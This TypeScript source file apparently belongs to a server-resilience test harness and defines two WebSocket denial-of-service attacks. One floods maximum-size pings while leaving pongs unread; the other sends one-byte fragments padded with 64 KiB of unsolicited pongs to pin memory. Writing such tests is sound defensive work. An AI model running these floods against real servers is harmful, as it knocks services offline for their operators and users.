// Attacks below the protocol: legal WebSocket traffic that no client library produces.
import type { Attack } from '../attack.ts';
import { opcodes, useConnections, webSocketFrame } from '../raw-connection.ts';

const maxControlBytes = 125;
/** Size of one socket read in Node.js. */
const chunkBytes = 65_536;

/** Fills a chunk with control frames of the maximum size. */
function controlFrames(opcode: number): Buffer {
  const frame = webSocketFrame(Buffer.alloc(maxControlBytes), opcode);
  return Buffer.concat(Array.from({ length: Math.floor(chunkBytes / frame.length) }, () => frame));
}

export const unreadPongs: Attack = {
  name: 'unread-pongs',
  summary: 'sends WebSocket pings as fast as possible on 4 connections to each member and reads no pong',
  evidence: [{ logged: /pings or pongs per second/ }],
  run: async (target) => {
    const pings = controlFrames(opcodes.ping);
    await useConnections(target, 4, async (connection) => {
      connection.stopReading();
      await connection.flood(pings, () => target.count('chunks of pings'));
    });
  },
};

/**
 * A WebSocket library retains each fragment until the message is complete. If a fragment is a view of the chunk in
 * which it arrived, one byte pins 64 KiB.
 */
export const tinyFragments: Attack = {
  name: 'tiny-fragments',
  summary: 'sends a message in fragments of one byte, with 64 KiB of unsolicited pongs after each',
  evidence: [{ logged: /pings or pongs per second/ }],
  run: async (target) => {
    const first = webSocketFrame(Buffer.alloc(1), opcodes.binary, false);
    const next = webSocketFrame(Buffer.alloc(1), opcodes.continuation, false);
    const chunk = Buffer.concat([next, controlFrames(opcodes.pong)]);
    await useConnections(target, 1, async (connection) => {
      connection.discard();
      connection.socket.write(first);
      await connection.flood(chunk, () => target.count('fragments'));
    });
  },
};
